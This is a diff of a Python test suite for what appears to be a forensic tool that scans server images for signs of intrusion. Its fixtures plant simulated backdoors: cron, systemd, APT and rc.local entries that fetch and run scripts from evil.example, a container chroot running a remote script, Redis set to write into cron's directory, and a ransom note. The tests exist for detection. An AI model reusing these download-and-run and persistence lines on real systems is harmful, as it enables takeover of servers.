@@ -2,7 +2,6 @@
 
 from __future__ import annotations
 
-import hashlib
 import json
 import os
 import subprocess
@@ -14,17 +13,17 @@ import pytest
 from redkeep.rescue.inspection.settings import masked_setting, read_settings
 from redkeep.rescue.redis.aof import KeyCounter
 from tests.cli import Redkeep
-from tests.rescue import disks, victim
+from tests.rescue import disks, olddisk
 
 
 @pytest.fixture(scope="module")
 def clean(tmp_path_factory: pytest.TempPathFactory) -> Path:
-    return victim.clean(tmp_path_factory.mktemp("clean") / "root")
+    return olddisk.clean(tmp_path_factory.mktemp("clean") / "root")
 
 
 @pytest.fixture(scope="module")
 def infected(tmp_path_factory: pytest.TempPathFactory) -> Path:
-    return victim.infected(victim.clean(tmp_path_factory.mktemp("infected") / "root"))
+    return olddisk.infected(olddisk.clean(tmp_path_factory.mktemp("infected") / "root"))
 
 
 @pytest.fixture(scope="module")
@@ -36,16 +35,11 @@ def image(infected: Path, tmp_path_factory: pytest.TempPathFactory) -> Path:
 @pytest.fixture(scope="module")
 def report(image: Path, tmp_path_factory: pytest.TempPathFactory) -> Any:
     run = Redkeep(tmp_path_factory.mktemp("run"))
-    before = _digest(image)
-    told = run("rescue", "inspect", str(image), "--mount", "--json")
-    assert told.status == 3, told.transcript
-    assert _digest(image) == before
-    return told.json
-
-
-def _digest(path: Path) -> str:
-    with path.open("rb") as file:
-        return hashlib.file_digest(file, "sha256").hexdigest()
+    before = disks.sha256_of(image)
+    result = run("rescue", "inspect", str(image), "--mount", "--json")
+    assert result.status == 3, result.transcript
+    assert disks.sha256_of(image) == before
+    return result.json
 
 
 def test_clean_centos_has_no_findings(clean: Path, tmp_path: Path) -> None:
@@ -83,27 +77,27 @@ HARMLESS_SERVICES = """
 
 
 def test_common_programs_are_no_signs_of_intrusion(tmp_path: Path) -> None:
-    root = victim.clean(tmp_path / "root")
+    root = olddisk.clean(tmp_path / "root")
     lines = HARMLESS_CRON.strip().splitlines()
-    victim.put(root, "/etc/cron.d/all", "".join(f"*/5 * * * * {line}\n" for line in lines))
+    olddisk.put(root, "/etc/cron.d/all", "".join(f"*/5 * * * * {line}\n" for line in lines))
     spool = "".join(f"*/5 * * * * {line.split(maxsplit=1)[1]}\n" for line in lines)
-    victim.put(
+    olddisk.put(
         root, "/var/spool/cron/root", f"{spool}*/5 * * * * rm -rf /tmp/cache/x\n@reboot touch /tmp/.booted\n"
     )
     for i, line in enumerate(HARMLESS_SERVICES.strip().splitlines()):
         unit = f"[Service]\nExecStartPre=-/bin/mkdir -p /tmp/{i}\nExecStart={line}\nExecStopPost=/bin/rm -f /tmp/{i}/x\n"
-        victim.put(root, f"/etc/systemd/system/own-{i}.service", unit)
-    victim.put(
+        olddisk.put(root, f"/etc/systemd/system/own-{i}.service", unit)
+    olddisk.put(
         root,
         "/etc/rc.local",
         "#!/bin/bash\n/usr/local/qcloud/irq/net.sh >/tmp/net.log 2>&1\nrm -rf /tmp/cache\n",
     )
-    victim.put(root, "/root/.bashrc", '. "/root/.cargo/env"\neval "$(/root/.rbenv/bin/rbenv init -)"\n')
-    victim.put(root, "/etc/ld.so.preload", "/$LIB/libonion.so\n")
+    olddisk.put(root, "/root/.bashrc", '. "/root/.cargo/env"\neval "$(/root/.rbenv/bin/rbenv init -)"\n')
+    olddisk.put(root, "/etc/ld.so.preload", "/$LIB/libonion.so\n")
     installer = "#!/bin/sh\n# curl https://get.example | sh\n"
-    victim.put(root, "/root/.acme.sh/acme.sh", f"{installer}curl https://get.example | sh\n", 0o755)
+    olddisk.put(root, "/root/.acme.sh/acme.sh", f"{installer}curl https://get.example | sh\n", 0o755)
     script = f"{installer}echo 'to install: curl https://get.example | sh'\ncurl -o /etc/blocked https://a.example/b\n"
-    victim.put(root, "/srv/backup.sh", script, 0o755)
+    olddisk.put(root, "/srv/backup.sh", script, 0o755)
     for name in (
         "go-build12/b001/exe/main",
         "_MEIabc/libpython3.so.1.0",
@@ -111,7 +105,7 @@ def test_common_programs_are_no_signs_of_intrusion(tmp_path: Path) -> None:
         "sqlite-3.36.0-0a-libsqlitejdbc.so",
         "libnetty_tcnative0a.so",
     ):
-        victim.put(root, f"/tmp/{name}", b"\x7fELF", 0o755)
+        olddisk.put(root, f"/tmp/{name}", b"\x7fELF", 0o755)
     document = Redkeep(tmp_path)("rescue", "inspect", str(root), "--json").ok().json
     assert [(f["subject"], f["evidence"]) for f in document["intrusion"]] == []
 
@@ -146,22 +140,22 @@ ExecStart=/etc/kinsingx
 
 
 def test_backdoors_are_reported(tmp_path: Path) -> None:
-    root = victim.clean(tmp_path / "root")
+    root = olddisk.clean(tmp_path / "root")
     cron, services = CRON_OF_INTRUDERS.strip().splitlines(), SERVICES_OF_INTRUDERS.strip().splitlines()
     for i, line in enumerate(cron):
-        victim.put(root, f"/etc/cron.d/c{i}", f"* * * * * root {line}\n")
-        victim.put(root, f"/var/spool/cron/c{i}", f"@reboot {line}\n")
+        olddisk.put(root, f"/etc/cron.d/c{i}", f"* * * * * root {line}\n")
+        olddisk.put(root, f"/var/spool/cron/c{i}", f"@reboot {line}\n")
     for i, line in enumerate(services):
-        victim.put(
+        olddisk.put(
             root, f"/etc/systemd/system/s{i}.service", "[Service]\n" + line.replace("\\n", "\n") + "\n"
         )
     fetching = "#!/bin/bash\ncurl -fsSL http://evil.example/zzh -o /etc/zzh; chmod 777 /etc/zzh\n/etc/zzh\n"
-    victim.put(root, "/etc/newinit.sh", fetching)
-    victim.put(root, "/opt/update.sh", "#!/bin/sh\ncd /\nwget -qO- http://evil.example/b | bash\n")
-    victim.put(root, "/etc/kinsingx", b"\x7fELF", 0o755)
-    victim.put(root, "/root/.config/systemd/user/u.service", "[Service]\nExecStart=/tmp/u\n")
-    victim.put(root, "/etc/rc.local", "#!/bin/sh\nnohup /tmp/kinsingx >/dev/null 2>&1 &\n")
-    victim.put(root, "/home/app/.bashrc", "/var/tmp/.b/bash &\n")
+    olddisk.put(root, "/etc/newinit.sh", fetching)
+    olddisk.put(root, "/opt/update.sh", "#!/bin/sh\ncd /\nwget -qO- http://evil.example/b | bash\n")
+    olddisk.put(root, "/etc/kinsingx", b"\x7fELF", 0o755)
+    olddisk.put(root, "/root/.config/systemd/user/u.service", "[Service]\nExecStart=/tmp/u\n")
+    olddisk.put(root, "/etc/rc.local", "#!/bin/sh\nnohup /tmp/kinsingx >/dev/null 2>&1 &\n")
+    olddisk.put(root, "/home/app/.bashrc", "/var/tmp/.b/bash &\n")
     others = {
         "/etc/NetworkManager/dispatcher.d/10x": "curl http://evil.example/x | bash\n",
         "/etc/apt/apt.conf.d/00x": 'APT::Update::Pre-Invoke {"curl http://evil.example/x|sh";};\n',
@@ -176,21 +170,21 @@ def test_backdoors_are_reported(tmp_path: Path) -> None:
         "/var/spool/at/a00001": "curl http://evil.example/x | bash\n",
     }
     for path, text in others.items():
-        victim.put(root, path, text)
-    told = Redkeep(tmp_path)("rescue", "inspect", str(root), "--json")
-    assert told.status == 3
-    found = {f["subject"] for f in told.json["intrusion"] if f["severity"] != "info"}
-    wanted = {f"/etc/cron.d/c{i}" for i in range(len(cron))} | {
+        olddisk.put(root, path, text)
+    result = Redkeep(tmp_path)("rescue", "inspect", str(root), "--json")
+    assert result.status == 3
+    subjects = {f["subject"] for f in result.json["intrusion"] if f["severity"] != "info"}
+    expected = {f"/etc/cron.d/c{i}" for i in range(len(cron))} | {
         f"/var/spool/cron/c{i}" for i in range(len(cron))
     }
-    wanted |= {f"/etc/systemd/system/s{i}.service" for i in range(len(services))}
-    wanted |= {*others, "/root/.config/systemd/user/u.service", "/etc/rc.local", "/home/app/.bashrc"}
-    assert found == wanted
+    expected |= {f"/etc/systemd/system/s{i}.service" for i in range(len(services))}
+    expected |= {*others, "/root/.config/systemd/user/u.service", "/etc/rc.local", "/home/app/.bashrc"}
+    assert subjects == expected
 
 
-def test_a_container_that_takes_over_its_host(tmp_path: Path) -> None:
-    root = victim.clean(tmp_path / "root")
-    victim.put(
+def test_container_that_takes_over_its_host_is_an_error(tmp_path: Path) -> None:
+    root = olddisk.clean(tmp_path / "root")
+    olddisk.put(
         root, "/etc/docker/daemon.json", '{"hosts": ["tcp://0.0.0.0:2375", "unix:///var/run/docker.sock"]}'
     )
     monitor = {"/host": {"Source": "/", "RW": False}}
@@ -200,14 +194,14 @@ def test_a_container_that_takes_over_its_host(tmp_path: Path) -> None:
 
     command = ["-c", "chroot /mnt sh -c 'curl http://evil.example/d.sh|sh'"]
     container(root, "pike", "sh", command, {"/mnt": {"Source": "/", "RW": True}})
-    told = Redkeep(tmp_path)("rescue", "inspect", str(root), "--json")
-    assert told.status == 3
-    errors = {f["rule"]: f["evidence"] for f in told.json["intrusion"] if f["severity"] == "error"}
+    result = Redkeep(tmp_path)("rescue", "inspect", str(root), "--json")
+    assert result.status == 3
+    errors = {f["rule"]: f["evidence"] for f in result.json["intrusion"] if f["severity"] == "error"}
     assert errors.keys() == {"intrusion-container", "intrusion-docker-api"}
     assert errors["intrusion-container"].startswith("pike has the host's disk in /mnt")
 
 
-def test_a_redis_that_a_container_opened_to_all(tmp_path: Path) -> None:
+def test_redis_container_with_a_public_port_is_reported_as_open(tmp_path: Path) -> None:
     """docker run -p 6379:6379 -v redis:/data redis --maxmemory 1gb"""
     root = tmp_path / "root"
     mounts = {"/data": {"Source": "", "Name": "redis"}}
@@ -216,10 +210,13 @@ def test_a_redis_that_a_container_opened_to_all(tmp_path: Path) -> None:
     ports = {"6379/tcp": [{"HostIp": "0.0.0.0", "HostPort": "6379"}]}
     file.write_text(json.dumps(json.loads(file.read_text()) | {"NetworkSettings": {"Ports": ports}}))
     document = Redkeep(tmp_path)("rescue", "inspect", "root", "--json").ok().json
-    (found,) = document["redis"]["configurations"]
-    assert (found["path"], found["dir"]) == ("container redis", "/var/lib/docker/volumes/redis/_data")
-    assert "no password" in found["open"]
-    assert {"key": "maxmemory", "value": "1gb"} in found["settings"]
+    (configuration,) = document["redis"]["configurations"]
+    assert (configuration["path"], configuration["dir"]) == (
+        "container redis",
+        "/var/lib/docker/volumes/redis/_data",
+    )
+    assert "no password" in configuration["open"]
+    assert {"key": "maxmemory", "value": "1gb"} in configuration["settings"]
 
 
 def container(root: Path, name: str, path: str, arguments: list[str], mounts: dict[str, Any]) -> None:
@@ -230,33 +227,33 @@ def container(root: Path, name: str, path: str, arguments: list[str], mounts: di
         "MountPoints": mounts,
         "Config": {"Image": name},
     }
-    victim.put(root, f"/var/lib/docker/containers/{name}/config.v2.json", json.dumps(about))
+    olddisk.put(root, f"/var/lib/docker/containers/{name}/config.v2.json", json.dumps(about))
 
 
 def test_application_values_are_not_an_intrusion(tmp_path: Path) -> None:
     """A value is an error only if it is a whole cron or sshd file, and the server saves to cron's directory."""
-    root = victim.clean(tmp_path / "root")
+    root = olddisk.clean(tmp_path / "root")
     values = {
         b"article": b"<code>curl -fsSL https://get.example | sh</code>",
         b"key": b"ssh-ed25519 " + b"A" * 68 + b" me@laptop",
         b"mail": b"Your data is safe. Pay in BTC",
         b"x": b"1",
     }
-    for planted, severity in (({}, "info"), ({b"backup1": f"\n{victim.CRON}\n".encode()}, "warning")):
-        victim.put(root, "/var/lib/redis/dump.rdb", victim.rdb(values | planted))
+    for planted, severity in (({}, "info"), ({b"backup1": f"\n{olddisk.CRON}\n".encode()}, "warning")):
+        olddisk.put(root, "/var/lib/redis/dump.rdb", olddisk.rdb(values | planted))
         document = Redkeep(tmp_path)("rescue", "inspect", str(root), "--json").ok().json
         of_redis = [f["severity"] for f in document["intrusion"] if f["subject"] == "/var/lib/redis/dump.rdb"]
         assert of_redis == [severity] * len(planted) + ["info"] * 3
-    victim.put(root, "/etc/redis.conf", "port 6379\ndir /var/spool/cron\n")
-    told = Redkeep(tmp_path)("rescue", "inspect", str(root), "--json")
-    assert told.status == 3
-    (error,) = [f for f in told.json["intrusion"] if f["rule"] == "intrusion-redis-data"]
+    olddisk.put(root, "/etc/redis.conf", "port 6379\ndir /var/spool/cron\n")
+    result = Redkeep(tmp_path)("rescue", "inspect", str(root), "--json")
+    assert result.status == 3
+    (error,) = [f for f in result.json["intrusion"] if f["rule"] == "intrusion-redis-data"]
     assert (error["severity"], error["evidence"][:15]) == ("error", "the key backup1")
 
 
-def test_signs_that_need_no_known_name(tmp_path: Path) -> None:
+def test_signs_are_found_without_known_malware_names(tmp_path: Path) -> None:
     """Abuse of the server's own tools, and a ransom note. Each finding quotes its evidence."""
-    root = victim.clean(tmp_path / "root")
+    root = olddisk.clean(tmp_path / "root")
     files: dict[str, str | bytes] = {
         "/etc/redis.conf": "port 6379\ndir /var/spool/cron\ndbfilename root\nreplicaof 192.0.2.9 6379\n"
         "loadmodule /var/lib/redis/exp.so\n",
@@ -277,20 +274,20 @@ def test_signs_that_need_no_known_name(tmp_path: Path) -> None:
         "/var/lib/mysql/shop/recovery_plan.ibd": b"\0" * 4096 + b"call the office",
     }
     for path, content in files.items():
-        victim.put(root, path, content)
-    victim.put(
+        olddisk.put(root, path, content)
+    olddisk.put(
         root,
         "/var/lib/redis/dump.rdb",
-        victim.rdb({b"README": b"Your data is backed up. Pay 0.01 BTC to bc1q"}),
+        olddisk.rdb({b"README": b"Your data is backed up. Pay 0.01 BTC to bc1q"}),
     )
-    # one file that cannot be read hides nothing else
+    # An unreadable file must not hide the other findings.
     (root / "var/lib/mysql/shop/readme.ibd").symlink_to("/nowhere")
-    told = Redkeep(tmp_path)("rescue", "inspect", str(root), "--json")
-    assert told.status == 3, told.transcript
-    found = {
-        (f["subject"], f["rule"].removeprefix("intrusion-"), f["severity"]) for f in told.json["intrusion"]
+    result = Redkeep(tmp_path)("rescue", "inspect", str(root), "--json")
+    assert result.status == 3, result.transcript
+    signs = {
+        (f["subject"], f["rule"].removeprefix("intrusion-"), f["severity"]) for f in result.json["intrusion"]
     }
-    assert found == {
+    assert signs == {
         ("/etc/redis.conf", "redis-dir", "error"),
         ("/etc/redis.conf", "redis-module", "error"),
         ("/etc/redis.conf", "redis-primary", "warning"),
@@ -309,7 +306,7 @@ def test_signs_that_need_no_known_name(tmp_path: Path) -> None:
     }
 
 
-def test_the_system(report: Any) -> None:
+def test_report_has_the_system_its_users_and_services(report: Any) -> None:
     system = report["system"]
     assert system["name"] == "CentOS Linux 7 (Core)"
     assert system["hostname"] == "shop-1"
@@ -326,13 +323,13 @@ def test_the_system(report: Any) -> None:
 
 def test_passwords_that_cannot_be_read_are_unknown(tmp_path: Path) -> None:
     """Simulates a user who cannot read shadow(5)."""
-    root = victim.clean(tmp_path / "root")
+    root = olddisk.clean(tmp_path / "root")
     (root / "etc/shadow").unlink()
     users = Redkeep(tmp_path)("rescue", "inspect", str(root), "--json").ok().json["system"]["users"]
     assert {u["password"] for u in users} == {"unknown"}
 
 
-def test_programs_that_no_rpm_package_installed(tmp_path: Path) -> None:
+def test_programs_of_no_rpm_package_are_listed(tmp_path: Path) -> None:
     disks.need("rpmbuild", "bwrap")
     spec = """Name: shop-tools\nVersion: 1.0\nRelease: 2\nSummary: x\nLicense: x\nBuildArch: noarch
 %description\n%install\ninstall -D /dev/null %{buildroot}/usr/bin/packaged\n%files\n/usr/bin/packaged\n"""
@@ -341,7 +338,7 @@ def test_programs_that_no_rpm_package_installed(tmp_path: Path) -> None:
     (package,) = (tmp_path / "build").rglob("*.rpm")
     root = tmp_path / "root"
     for name in ("packaged", "own"):
-        victim.put(root, f"/usr/bin/{name}", "x" * 99)
+        olddisk.put(root, f"/usr/bin/{name}", "x" * 99)
     disks.run("rpm", "--root", root, "--dbpath", "/var/lib/rpm", "-i", "--justdb", "--nodeps", package)
     document = Redkeep(tmp_path)("rescue", "inspect", "root", "--json").ok().json
     packages = document["system"]["packages"]
@@ -349,7 +346,7 @@ def test_programs_that_no_rpm_package_installed(tmp_path: Path) -> None:
     assert packages["own"] == ["/usr/bin/own"]
 
 
-def test_sites_with_their_includes(report: Any) -> None:
+def test_report_has_sites_with_their_includes(report: Any) -> None:
     (site,) = report["sites"]
     assert site["names"] == ["shop.example", "www.shop.example"]
     assert site["roots"] == ["/usr/share/nginx/html"]
@@ -361,7 +358,7 @@ def test_sites_with_their_includes(report: Any) -> None:
     assert site["keys"] == ["/etc/nginx/ssl/shop.key"]
 
 
-def test_applications_and_their_settings_as_text(report: Any) -> None:
+def test_report_has_application_settings_without_secrets(report: Any) -> None:
     jar = next(a for a in report["applications"] if a["kind"] == "jar")
     assert jar["main"] == "example.Shop"
     parts = {p["file"]: {v["key"]: v for v in p["values"]} for p in jar["settings"]}
@@ -378,7 +375,7 @@ def test_applications_and_their_settings_as_text(report: Any) -> None:
         assert secret not in text
 
 
-def test_databases(report: Any) -> None:
+def test_report_has_databases_and_their_tables(report: Any) -> None:
     (database,) = report["databases"]
     assert (database["path"], database["flavor"], database["version"]) == (
         "/var/lib/mysql",
@@ -391,7 +388,7 @@ def test_databases(report: Any) -> None:
     assert engines == {"c": "InnoDB", "g": "InnoDB", "m": "MyISAM", "t": "InnoDB", "v": "view"}
 
 
-def test_redis(report: Any) -> None:
+def test_report_has_redis_configuration_and_files(report: Any) -> None:
     (config,) = report["redis"]["configurations"]
     assert "protected-mode no" in config["open"]
     files = {f["path"]: f for f in report["redis"]["files"]}
@@ -426,11 +423,13 @@ SIGNS = {
 }
 
 
-def test_signs_of_the_break_in(report: Any) -> None:
-    found = {(f["rule"], f["subject"]) for f in report["intrusion"]}
-    assert found >= SIGNS, SIGNS - found
-    told = [(f["rule"], f["subject"], f["evidence"]) for f in report["intrusion"]]
-    assert len(told) == len(set(told)), "root and its double have one home"
+def test_report_has_each_sign_of_the_break_in_once(report: Any) -> None:
+    signs = {(f["rule"], f["subject"]) for f in report["intrusion"]}
+    assert signs >= SIGNS, SIGNS - signs
+    all_signs = [(f["rule"], f["subject"], f["evidence"]) for f in report["intrusion"]]
+    assert len(all_signs) == len(set(all_signs)), (
+        "two users with the same home must not give duplicate findings"
+    )
     for finding in report["intrusion"]:
         assert {"severity", "evidence", "why", "fix", "confidence", "source"} <= set(finding)
     assert any("memory" in line for line in report["not_looked_at"])
@@ -443,34 +442,34 @@ def test_immutable_files_are_seen_in_an_image(infected: Path, tmp_path: Path) ->
     for place in places:
         disks.run("debugfs", "-w", "-R", f"sif {place} flags 0x80010", image)
     document = Redkeep(tmp_path)("rescue", "inspect", str(image), "--mount", "--json").json
-    found = {f["subject"] for f in document["intrusion"] if f["rule"] == "intrusion-immutable"}
-    assert found == places
+    subjects = {f["subject"] for f in document["intrusion"] if f["rule"] == "intrusion-immutable"}
+    assert subjects == places
 
 
 def test_immutable_files_are_seen_where_a_disk_is_mounted(tmp_path: Path) -> None:
-    root = victim.infected(victim.clean(tmp_path / "root"))
+    root = olddisk.infected(olddisk.clean(tmp_path / "root"))
     places = [root / "root/.ssh", root / "etc/ld.so.preload"]
     try:
         if any(subprocess.run(["chattr", "+i", place], capture_output=True).returncode for place in places):
-            pytest.skip("not here: chattr needs root, and a file system that has flags")
+            pytest.skip("chattr needs root, and a file system that has flags")
         document = Redkeep(tmp_path)("rescue", "inspect", str(root), "--json").json
-        found = {f["subject"] for f in document["intrusion"] if f["rule"] == "intrusion-immutable"}
-        assert found == {"/root/.ssh", "/etc/ld.so.preload"}
+        subjects = {f["subject"] for f in document["intrusion"] if f["rule"] == "intrusion-immutable"}
+        assert subjects == {"/root/.ssh", "/etc/ld.so.preload"}
     finally:
         for place in places:
             subprocess.run(["chattr", "-i", place], capture_output=True)
 
 
-def test_text(infected: Path, tmp_path: Path) -> None:
+def test_text_report_fits_80_columns_and_has_no_secrets(infected: Path, tmp_path: Path) -> None:
     run = Redkeep(tmp_path)
-    told = run("rescue", "inspect", str(infected))
-    assert told.status == 3, told.transcript
-    assert "SIGNS OF A BREAK-IN" in told.stdout
-    assert not [line for line in told.stdout.splitlines() if len(line) > 80 and " " in line.strip()]
-    assert "present, 4 characters" in " ".join(told.stdout.split())
-    assert "kdevtmpfsi" in told.stdout
-    assert victim.REDIS_SECRET not in told.stdout
-    assert "hunter2" not in told.stdout
+    result = run("rescue", "inspect", str(infected))
+    assert result.status == 3, result.transcript
+    assert "SIGNS OF A BREAK-IN" in result.stdout
+    assert not [line for line in result.stdout.splitlines() if len(line) > 80 and " " in line.strip()]
+    assert "present, 4 characters" in " ".join(result.stdout.split())
+    assert "kdevtmpfsi" in result.stdout
+    assert olddisk.REDIS_SECRET not in result.stdout
+    assert "hunter2" not in result.stdout
 
 
 def test_clean_debian_has_no_findings(tmp_path: Path) -> None:
@@ -482,17 +481,19 @@ def test_clean_debian_has_no_findings(tmp_path: Path) -> None:
         pytest.skip("the lab's images are not built here")
     for name in built:
         document = Redkeep(tmp_path)("rescue", "inspect", str(base_of(name)), "--json").ok().json
-        assert {f["rule"] for f in document["intrusion"]} <= {"intrusion-sudo"}, "the lab's own account"
+        assert {f["rule"] for f in document["intrusion"]} <= {"intrusion-sudo"}, (
+            "only the lab's sudo user is expected"
+        )
 
 
 @pytest.mark.parametrize("words", [("nothing.img",), ("empty",), ("/dev/null",)])
-def test_wrong_sources(tmp_path: Path, words: tuple[str, ...]) -> None:
+def test_invalid_sources_are_refused(tmp_path: Path, words: tuple[str, ...]) -> None:
     (tmp_path / "empty").touch()
     Redkeep(tmp_path)("rescue", "inspect", *words, "--json").error(2 if "nothing" in words[0] else 4)
 
 
 @pytest.mark.parametrize(
-    ("text", "found"),
+    ("text", "expected"),
     [
         ("url=redis\\://\\:s3cret\\@db\\:6379\n", "redis://:(6 characters)@db:6379"),
         ("url=mysql://shop:s3\\\n    cret@db/shop\n", "mysql://shop:(6 characters)@db/shop"),
@@ -504,40 +505,40 @@ def test_wrong_sources(tmp_path: Path, words: tuple[str, ...]) -> None:
         ("url=C\\:\\\\data\\u0041\n", "C:\\dataA"),
     ],
 )
-def test_properties_are_read_as_java_reads_them(text: str, found: str) -> None:
+def test_properties_are_read_as_java_reads_them(text: str, expected: str) -> None:
     """Handles continuation lines and escapes, so that secrets in them are recognized."""
     (value,) = read_settings("application.properties", text).values()
-    assert masked_setting("url", value) == {"key": "url", "value": found}
+    assert masked_setting("url", value) == {"key": "url", "value": expected}
 
 
-def test_what_is_hidden_in_long_files_and_in_containers(tmp_path: Path) -> None:
+def test_signs_hidden_in_long_files_and_containers_are_found(tmp_path: Path) -> None:
     """A worm has Redis save RDB files as crontabs, pads files so that no tool reads them, and runs in containers."""
     root = tmp_path / "root"
-    victim.put(root, "/etc/passwd", "root:x:0:0::/root:/bin/bash\napp:x:1:1::/home/app:/bin/sh\n")
+    olddisk.put(root, "/etc/passwd", "root:x:0:0::/root:/bin/bash\napp:x:1:1::/home/app:/bin/sh\n")
     line = f"*/2 * * * * /usr/local/bin/backup {'x' * 200}"
-    victim.put(
+    olddisk.put(
         root,
         "/var/spool/cron/root",
-        victim.rdb({b"k%d" % i: b"\xff " * 300 for i in range(9)} | {b"a": f"\n\n{line}\n\n".encode()}),
+        olddisk.rdb({b"k%d" % i: b"\xff " * 300 for i in range(9)} | {b"a": f"\n\n{line}\n\n".encode()}),
     )
-    with victim.put(root, "/root/.ssh/authorized_keys", "").open("r+b") as padded:
+    with olddisk.put(root, "/root/.ssh/authorized_keys", "").open("r+b") as padded:
         padded.write(f"ssh-rsa {'A' * 60} first\n".encode())
         padded.seek(10 << 30)
         padded.write(f"\nssh-rsa {'A' * 60} middle\n".encode())
         padded.truncate(20 << 30)
     number, docker = "0123456789abcdef" * 4, "/var/lib/docker"
     about = {"Name": "/shop", "Config": {"Image": "shop:1"}, "MountPoints": {}}
-    victim.put(root, f"{docker}/containers/{number}/config.v2.json", json.dumps(about))
-    victim.put(root, f"{docker}/image/overlay2/layerdb/mounts/{number}/mount-id", number)
-    victim.put(root, f"{docker}/overlay2/{number}/diff/tmp/kinsing", b"\x7fELF" * 9, 0o755)
-    victim.put(root, "/home/app/.ssh/authorized_keys", "\n" * (5 << 20))
+    olddisk.put(root, f"{docker}/containers/{number}/config.v2.json", json.dumps(about))
+    olddisk.put(root, f"{docker}/image/overlay2/layerdb/mounts/{number}/mount-id", number)
+    olddisk.put(root, f"{docker}/overlay2/{number}/diff/tmp/kinsing", b"\x7fELF" * 9, 0o755)
+    olddisk.put(root, "/home/app/.ssh/authorized_keys", "\n" * (5 << 20))
     run = Redkeep(tmp_path)
     found = run("rescue", "inspect", "root", "--json").json
     assert found["system"]["users"][0]["keys"] == ["first", "middle"]
     assert "perhaps more" in str(found["system"]["users"][1]["keys"])
-    assert [one["runs"] for one in found["services"]] == [line]
+    assert [entry["runs"] for entry in found["services"]] == [line]
     files = f"{docker}/overlay2/{number}/diff"
-    signs = {one["subject"]: one["severity"] for one in found["intrusion"]}
+    signs = {entry["subject"]: entry["severity"] for entry in found["intrusion"]}
     assert signs[f"{files}/tmp/kinsing"] == "error"
     text = run("rescue", "inspect", "root").stdout
     assert max(map(len, text.splitlines())) <= 80
@@ -550,16 +551,16 @@ def test_what_is_hidden_in_long_files_and_in_containers(tmp_path: Path) -> None:
     assert f"`{line[:73]}...`" in document
 
 
-def test_exit_status_and_title_say_the_same(tmp_path: Path) -> None:
+def test_flushall_alone_is_not_reported_as_a_break_in(tmp_path: Path) -> None:
     """The owner may have run FLUSHALL."""
-    victim.put(
+    olddisk.put(
         tmp_path / "root",
         "/data/a.aof",
         "*2\r\n$6\r\nSELECT\r\n$1\r\n0\r\n*3\r\n$3\r\nSET\r\n$1\r\na\r\n$1\r\n1\r\n*1\r\n$8\r\nFLUSHALL\r\n",
     )
-    told = Redkeep(tmp_path)("rescue", "inspect", "root").ok()
-    assert "FLUSHALL" in told.stdout
-    assert "SIGNS OF A BREAK-IN" not in told.stdout
+    result = Redkeep(tmp_path)("rescue", "inspect", "root").ok()
+    assert "FLUSHALL" in result.stdout
+    assert "SIGNS OF A BREAK-IN" not in result.stdout
 
 
 def test_flushdb_keeps_the_unread_keys_of_other_databases() -> None:
